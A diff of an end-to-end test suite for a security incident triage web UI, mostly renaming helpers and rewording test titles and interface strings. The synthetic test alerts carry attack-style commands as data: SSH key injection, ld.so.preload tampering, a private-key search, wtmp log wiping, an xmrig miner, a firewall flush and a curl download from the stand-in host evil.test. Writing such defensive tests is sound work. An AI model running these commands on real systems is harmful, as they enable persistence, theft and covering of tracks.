@@ -1,15 +1,15 @@
-/** Deciding about incidents in the UI. Each test sends its own alerts to an empty cluster. */
+/** Incident triage in the UI. The cluster starts out empty, and the tests send their own alerts. */
 import type { Browser, Page } from "playwright-core";
 import { afterAll, afterEach, beforeAll, expect, test } from "vitest";
 import type { Incident, IncidentDetails, Incidents, Silence } from "../../src/api/types";
 import {
   checkAccessibility,
-  launch,
+  launchBrowser,
   logIn,
   openPage,
   problems,
-  type SentAlert,
   sendAlerts,
+  type TestAlert,
   takeScreenshot,
 } from "./session";
 
@@ -17,7 +17,7 @@ let browser: Browser;
 let page: Page;
 
 beforeAll(async () => {
-  browser = await launch();
+  browser = await launchBrowser();
   page = await openPage(browser);
   await logIn(page, "analyst");
   await page.getByRole("heading", { name: "0 open incidents" }).waitFor();
@@ -42,7 +42,7 @@ function login(user: string, address: string): Origin {
   return { "origin.kind": "login", "origin.user": user, "origin.address": address };
 }
 
-function alertOf(hostname: string, origin: Origin, rule: string, command: string): SentAlert {
+function makeAlert(hostname: string, origin: Origin, rule: string, command: string): TestAlert {
   const [program = ""] = command.split(" ");
   const fields = {
     ...origin,
@@ -54,10 +54,10 @@ function alertOf(hostname: string, origin: Origin, rule: string, command: string
   return { priority: "Warning", rule, hostname, tags: [], fields };
 }
 
-const critical = (alert: SentAlert) => ({ ...alert, priority: "Critical" });
+const critical = (alert: TestAlert) => ({ ...alert, priority: "Critical" });
 
-const backupOn = (hostname: string, origin = BACKUP) =>
-  alertOf(hostname, origin, "Sensitive file read", "tar czf /var/backups/etc.tgz /etc");
+const backupAlert = (hostname: string, origin = BACKUP) =>
+  makeAlert(hostname, origin, "Sensitive file read", "tar czf /var/backups/etc.tgz /etc");
 
 async function api<T>(path: string): Promise<T> {
   return (await page.request.get(`/api${path}`)).json();
@@ -67,12 +67,12 @@ async function incidentsOn(hostname: string): Promise<Incident[]> {
   return (await api<Incidents>(`/v1/incidents?hostname=${hostname}`)).incidents;
 }
 
-/** Sends alerts, and waits until the history has them. */
-async function send(...alerts: SentAlert[]): Promise<void> {
-  const stored = async () => (await api<{ alerts: number }>("/v1/facets?field=rule")).alerts;
-  const before = await stored();
+/** Sends alerts and waits for them to appear in the history. */
+async function send(...alerts: TestAlert[]): Promise<void> {
+  const alertCount = async () => (await api<{ alerts: number }>("/v1/facets?field=rule")).alerts;
+  const before = await alertCount();
   await sendAlerts(alerts, 0);
-  await expect.poll(stored, { timeout: 20_000 }).toBe(before + alerts.length);
+  await expect.poll(alertCount, { timeout: 20_000 }).toBe(before + alerts.length);
 }
 
 async function openIncidentOn(hostname: string): Promise<void> {
@@ -82,24 +82,24 @@ async function openIncidentOn(hostname: string): Promise<void> {
 }
 
 const dialog = () => page.getByRole("dialog");
-const pressResolve = () => dialog().getByRole("button", { name: "Resolve" }).click();
+const clickResolve = () => dialog().getByRole("button", { name: "Resolve" }).click();
 const queueNames = () => page.locator("tbody.open .rule").allInnerTexts();
 
-test("a single critical finding is above a group of warnings, which shows the host that differs", async () => {
+test("ranks a critical finding above a warning group and flags the outlier host", async () => {
   await send(
-    critical(alertOf("db-9", {}, "Shell on a network connection", "sh -i")),
-    ...["web-1", "web-2", "web-3"].map((hostname) => backupOn(hostname)),
-    alertOf("web-2", BACKUP, "SSH authorized keys changed", "tee -a /root/.ssh/authorized_keys"),
+    critical(makeAlert("db-9", {}, "Shell on a network connection", "sh -i")),
+    ...["web-1", "web-2", "web-3"].map((hostname) => backupAlert(hostname)),
+    makeAlert("web-2", BACKUP, "SSH authorized keys changed", "tee -a /root/.ssh/authorized_keys"),
   );
   await page.goto("/");
   await page.getByRole("heading", { name: "4 open incidents" }).waitFor();
   expect(await queueNames()).toEqual([
     "db-9",
-    "3 hosts, scheduled job of root: /usr/local/sbin/backup",
+    "3 hosts, scheduled job for root: /usr/local/sbin/backup",
   ]);
 
   await page.getByText("SSH authorized keys changed (1 of 3)").waitFor();
-  await page.getByText("web-2 has rules that others lack").click();
+  await page.getByText("web-2 has additional rule matches").click();
   const items = page.locator(".queue details li");
   await items.nth(2).waitFor();
   expect(await items.first().innerText()).toMatch(/^web-2 .* also SSH authorized keys changed$/);
@@ -109,12 +109,12 @@ test("a single critical finding is above a group of warnings, which shows the ho
   await page.locator(".entries").getByText("tee -a /root/.ssh/authorized_keys").waitFor();
 });
 
-test("an incident is taken, assigned and resolved, and its page keeps the record", async () => {
+test("records assignments and the resolution on the incident page", async () => {
   await openIncidentOn("web-2");
   const summary = page.locator(".summary");
-  expect(await summary.innerText()).toMatch(/Scheduled job \S+backup of root on web-2/);
+  expect(await summary.innerText()).toMatch(/Scheduled job \S+backup run by root on web-2/);
 
-  await page.getByRole("button", { name: "Take" }).click();
+  await page.getByRole("button", { name: "Assign to me" }).click();
   await summary.getByText("analyst").waitFor();
   await page.getByRole("button", { name: "Assign…" }).click();
   await dialog().getByRole("textbox").fill("operator");
@@ -123,11 +123,11 @@ test("an incident is taken, assigned and resolved, and its page keeps the record
   await summary.getByText("operator").waitFor();
 
   await page.getByRole("button", { name: "Resolve…" }).click();
-  await dialog().getByText("A decision ends with its incident").waitFor();
-  await page.getByLabel("As attack").check();
+  await dialog().getByText("Resolving doesn't suppress future alerts").waitFor();
+  await page.getByLabel("Confirmed attack").check();
   await page.getByLabel("Note").fill("Key removed, ticket 4711");
   await checkAccessibility(page, "resolve");
-  await pressResolve();
+  await clickResolve();
   await summary.getByText(/Resolved as attack by analyst, \d\d:\d\d: Key removed/).waitFor();
 
   expect(await page.locator(".entries").innerText()).toMatch(
@@ -136,7 +136,7 @@ test("an incident is taken, assigned and resolved, and its page keeps the record
   await checkAccessibility(page, "incident-resolved");
 });
 
-test("a backup on all hosts takes one decision, and the same command from a login returns", async () => {
+test("silences a backup job on all hosts but not the same command from a login", async () => {
   await page.goto("/");
   await page.getByRole("row", { name: /2 hosts, scheduled job/ }).focus();
   await page.keyboard.press("r");
@@ -155,7 +155,7 @@ test("a backup on all hosts takes one decision, and the same command from a logi
     .waitFor();
   await page.getByLabel("Duration").selectOption("7 days");
   const shownMatchers = await dialog().locator(".silence-offer code").allInnerTexts();
-  await pressResolve();
+  await clickResolve();
   await dialog().waitFor({ state: "detached" });
 
   const [silence, ...others] = await api<Silence[]>("/v2/silences");
@@ -164,25 +164,29 @@ test("a backup on all hosts takes one decision, and the same command from a logi
   expect(silence?.matchers.map(({ text }) => text).sort()).toEqual(shownMatchers.sort());
   expect((Date.parse(silence?.endsAt ?? "") - Date.now()) / 86_400_000).toBeCloseTo(7, 1);
 
-  await send(backupOn("web-1"), backupOn("web-4"), backupOn("web-1", login("bob", "192.0.2.9")));
+  await send(
+    backupAlert("web-1"),
+    backupAlert("web-4"),
+    backupAlert("web-1", login("bob", "192.0.2.9")),
+  );
   await page.reload();
   await page.getByRole("heading", { name: "2 open incidents" }).waitFor();
-  expect(await queueNames()).toEqual(["db-9", "web-1, login of bob from 192.0.2.9"]);
+  expect(await queueNames()).toEqual(["db-9", "web-1, login by bob from 192.0.2.9"]);
 });
 
-test("logins from one address are related, and the selected ones are decided together", async () => {
-  const intruder = login("carol", "198.51.100.7");
+test("links logins from the same address and triages them together", async () => {
+  const attacker = login("carol", "198.51.100.7");
   await send(
     critical(
-      alertOf("db-1", intruder, "Dynamic loader preload file changed", "tee /etc/ld.so.preload"),
+      makeAlert("db-1", attacker, "Dynamic loader preload file changed", "tee /etc/ld.so.preload"),
     ),
-    alertOf("db-2", intruder, "Search for keys or passwords", "grep -r PRIVATE /home"),
-    alertOf("db-3", intruder, "Login or audit log cleared", "truncate -s 0 /var/log/wtmp"),
+    makeAlert("db-2", attacker, "Search for keys or passwords", "grep -r PRIVATE /home"),
+    makeAlert("db-3", attacker, "Login or audit log cleared", "truncate -s 0 /var/log/wtmp"),
   );
   await openIncidentOn("db-1");
   await page.getByRole("heading", { name: "2 related incidents" }).waitFor();
   const related = page.locator(".related li", { hasText: "db-2" });
-  expect(await related.innerText()).toMatch(/also a login from 198.51.100.7.*Search for keys/s);
+  expect(await related.innerText()).toMatch(/another login from 198.51.100.7.*Search for keys/s);
 
   await page.getByLabel("Select db-2").check();
   await checkAccessibility(page, "incident-related");
@@ -193,14 +197,14 @@ test("logins from one address are related, and the selected ones are decided tog
 
   await page.getByLabel("Select db-3").check();
   await page.getByRole("button", { name: "Resolve 3…" }).click();
-  await page.getByLabel("As attack").check();
-  await pressResolve();
+  await page.getByLabel("Confirmed attack").check();
+  await clickResolve();
   await dialog().waitFor({ state: "detached" });
   for (const hostname of ["db-1", "db-2", "db-3"])
     expect(await incidentsOn(hostname)).toMatchObject([{ classification: "true_positive" }]);
 });
 
-test("past incidents are listed by status, verdict, assignee and condition", async () => {
+test("filters past incidents by status, verdict, assignee and condition", async () => {
   const origins = () => page.locator("td.rule a").allInnerTexts();
   const hosts = async () => (await origins()).map((name) => name.split(",")[0]).sort();
   const expectHosts = (...expected: string[]) =>
@@ -229,27 +233,27 @@ test("past incidents are listed by status, verdict, assignee and condition", asy
   await expectHosts("db-1", "db-2", "db-3");
 });
 
-test("a finding links to its incident, and shows the status of the incident", async () => {
+test("a finding links to its incident and shows the incident status", async () => {
   await page.goto("/alerts?q=proc.name+%3D+truncate");
   await page.getByRole("link", { name: "resolved as attack" }).click();
-  await page.getByRole("heading", { name: /db-3, login of carol/ }).waitFor();
+  await page.getByRole("heading", { name: /db-3, login by carol/ }).waitFor();
 
   await page.goBack();
   await page.getByRole("gridcell", { name: "Login or audit log cleared" }).click();
   await page.getByRole("article").getByText("resolved as attack").waitFor();
   await page.keyboard.press("i");
-  await page.getByRole("heading", { name: /db-3, login of carol/ }).waitFor();
+  await page.getByRole("heading", { name: /db-3, login by carol/ }).waitFor();
 });
 
 test.each(["queue", "page"])(
-  "a resolution in the %s does not cover a finding that arrives behind its dialog",
-  async (place) => {
-    const hostname = `busy-${place}`;
-    const origin = login(place, `192.0.2.${place.length}`);
-    await send(alertOf(hostname, origin, "File written under /etc", "vim /etc/hosts"));
+  "resolving from the %s does not cover a finding that arrives while the dialog is open",
+  async (view) => {
+    const hostname = `busy-${view}`;
+    const origin = login(view, `192.0.2.${view.length}`);
+    await send(makeAlert(hostname, origin, "File written under /etc", "vim /etc/hosts"));
     await page.goto(`/?q=${hostname}`);
     await page.getByRole("row", { name: hostname }).focus();
-    if (place === "page") {
+    if (view === "page") {
       await page.keyboard.press("Enter");
       await page.getByRole("heading", { name: "Timeline" }).waitFor();
     }
@@ -261,58 +265,58 @@ test.each(["queue", "page"])(
       .waitFor();
     const silences = await api<Silence[]>("/v2/silences");
 
-    // The page behind the dialog is refreshed, which must not count as having seen the finding.
-    await send(critical(alertOf(hostname, origin, "Miner started", "xmrig -o 198.51.100.7")));
+    // Refreshing the page behind the dialog must not mark the finding as seen.
+    await send(critical(makeAlert(hostname, origin, "Miner started", "xmrig -o 198.51.100.7")));
     await page.evaluate(() => document.dispatchEvent(new Event("visibilitychange")));
     await page.getByRole("main").getByText("Miner started").first().waitFor();
 
-    await pressResolve();
-    const news = dialog().getByRole("alert");
-    await news.getByText("New findings have arrived, so nothing was resolved.").waitFor();
-    expect(await news.getByRole("listitem").allInnerTexts()).toEqual([
+    await clickResolve();
+    const notice = dialog().getByRole("alert");
+    await notice.getByText("Not resolved: there are new findings.").waitFor();
+    expect(await notice.getByRole("listitem").allInnerTexts()).toEqual([
       expect.stringMatching(/^Critical Miner started\s+xmrig -o 198.51.100.7$/),
     ]);
     expect(await incidentsOn(hostname)).toMatchObject([{ status: "open" }]);
     expect(await api<Silence[]>("/v2/silences")).toHaveLength(silences.length);
     expect(await dialog().getByRole("radio", { checked: true }).count()).toBe(0);
-    if (place === "page") await checkAccessibility(page, "resolve-news");
+    if (view === "page") await checkAccessibility(page, "resolve-unseen");
 
-    await page.getByLabel("As attack").check();
-    await pressResolve();
+    await page.getByLabel("Confirmed attack").check();
+    await clickResolve();
     await dialog().waitFor({ state: "detached" });
     expect(await incidentsOn(hostname)).toMatchObject([{ classification: "true_positive" }]);
     expect(await api<Silence[]>("/v2/silences")).toHaveLength(silences.length);
   },
 );
 
-test("a row in use holds back its news, and stays open after an acknowledgement without them", async () => {
+test("a focused row holds back new findings and remains open when acknowledged", async () => {
   await page.goto("/");
   const row = page.getByRole("row", { name: /db-9/ });
   await row.focus();
-  await send(alertOf("db-9", {}, "Firewall disabled", "nft flush ruleset"));
+  await send(makeAlert("db-9", {}, "Firewall disabled", "nft flush ruleset"));
   await page.evaluate(() => document.dispatchEvent(new Event("visibilitychange")));
-  await page.getByRole("button", { name: "1 new or changed, critical: show" }).waitFor();
+  await page.getByRole("button", { name: "Show 1 new or changed (critical)" }).waitFor();
   expect(await row.innerText()).not.toContain("Firewall disabled");
 
   await page.keyboard.press("a");
-  await page.getByRole("alert").getByText("New findings have arrived in db-9").waitFor();
+  await page.getByRole("alert").getByText("There are new findings in db-9").waitFor();
   await page.locator("tbody.open").getByText("Firewall disabled").waitFor();
   expect(await incidentsOn("db-9")).toMatchObject([{ status: "open", assignee: "analyst" }]);
 });
 
-test("S fills in the form for a silence with the origin of a group", async () => {
-  await page.getByRole("row", { name: /login of bob/ }).focus();
+test("pressing S prefills the silence form with the group's origin", async () => {
+  await page.getByRole("row", { name: /login by bob/ }).focus();
   await page.keyboard.press("s");
   await page
     .locator(".editor")
     .getByText(/origin.address.*192.0.2.9/)
     .waitFor();
-  await page.getByText("Matches alerts of 1 open incident").waitFor();
+  await page.getByText("Matches alerts in 1 open incident").waitFor();
 });
 
-test("one dialog silences an administrator, whose alerts return in a later timeline", async () => {
+test("silences routine administration but shows it in a later timeline", async () => {
   const alice = login("alice", "192.0.2.10");
-  await send(alertOf("app-1", alice, "File written under /etc", "vim /etc/hosts"));
+  await send(makeAlert("app-1", alice, "File written under /etc", "vim /etc/hosts"));
   await openIncidentOn("app-1");
   await page.getByRole("button", { name: "Resolve…" }).click();
   await page.getByLabel("This is expected").check();
@@ -338,9 +342,9 @@ test("one dialog silences an administrator, whose alerts return in a later timel
   expect(ruleFile).toContain('origin.address = "192.0.2.10"');
 
   await page.getByLabel("Duration").selectOption("Until removed");
-  await pressResolve();
+  await clickResolve();
   await dialog().waitFor({ state: "detached" });
-  await send(alertOf("app-2", alice, "Sudo policy changed", "visudo"));
+  await send(makeAlert("app-2", alice, "Sudo policy changed", "visudo"));
   expect(await incidentsOn("app-2")).toEqual([]);
 
   await page.goto("/silences");
@@ -350,14 +354,14 @@ test("one dialog silences an administrator, whose alerts return in a later timel
   await page.getByText("lasts until removed").waitFor();
   await checkAccessibility(page, "silences-expected");
 
-  await send(critical(alertOf("app-2", alice, "Shell on a network connection", "sh -i")));
+  await send(critical(makeAlert("app-2", alice, "Shell on a network connection", "sh -i")));
   await openIncidentOn("app-2");
   await page.locator(".entries li", { hasText: /Sudo policy changed.*silenced/ }).waitFor();
   await checkAccessibility(page, "incident-silenced");
 });
 
-// Only a flood makes such incidents, so this test changes the response of the cluster.
-test("an expired overflow incident is explained", async () => {
+// Overflow incidents require an alert flood, so mock the cluster's response instead.
+test("explains an expired overflow incident", async () => {
   await page.route(/\/api\/v1\/incidents\/(?!.*(artifacts|processes))/, async (route) => {
     const details: IncidentDetails = await (await route.fetch()).json();
     const { incident, log } = details;
@@ -378,28 +382,28 @@ test("an expired overflow incident is explained", async () => {
   await openIncidentOn("db-9");
 
   const summary = await page.locator(".summary").innerText();
-  expect(summary).toContain("The sender db-9 has more findings than the cluster keeps");
-  expect(summary).toContain("has left the queue without a decision");
+  expect(summary).toContain("Sender db-9 exceeded its finding quota");
+  expect(summary).toContain("was removed from the queue without triage");
   await checkAccessibility(page, "incident-expired");
   await page.unrouteAll();
 });
 
-test("the page of Falco's alerts says what it cannot know, and searches for their URL", async () => {
-  await send(alertOf("falco-1", {}, "Download", "curl -o /tmp/x http://evil.test/x"));
+test("a Falco incident shows its data gaps and supports indicator search", async () => {
+  await send(makeAlert("falco-1", {}, "Download", "curl -o /tmp/x http://evil.test/x"));
   await openIncidentOn("falco-1");
-  await page.getByText("Alerts from Falco come without other activity").waitFor();
-  await page.getByText("Not known for falco-1: its alerts come from Falco").waitFor();
+  await page.getByText("No additional activity is available for Falco alerts").waitFor();
+  await page.getByText("Couldn't check falco-1: its alerts come from Falco").waitFor();
 
-  // This cluster has no agent, and the answer does not claim more than that.
+  // This cluster has no agents, so the result must show that no hosts were searched.
   const indicator = page.locator(".indicators dd", { hasText: "http://evil.test/x" });
   await indicator.getByRole("button", { name: "Where else?" }).click();
   await indicator.getByText("not found; 0 of 0 searched").waitFor();
-  await checkAccessibility(page, "incident-of-falco");
+  await checkAccessibility(page, "incident-falco");
 
   await page.keyboard.press("r");
-  await dialog().getByText("It is not known for all hosts whether a process").waitFor();
+  await dialog().getByText("Couldn't confirm on every host").waitFor();
 });
 
-test("no script failed, nothing was blocked, and no request left the server", () => {
+test("no script errors, CSP violations or external requests occurred", () => {
   expect(problems).toEqual([]);
 });
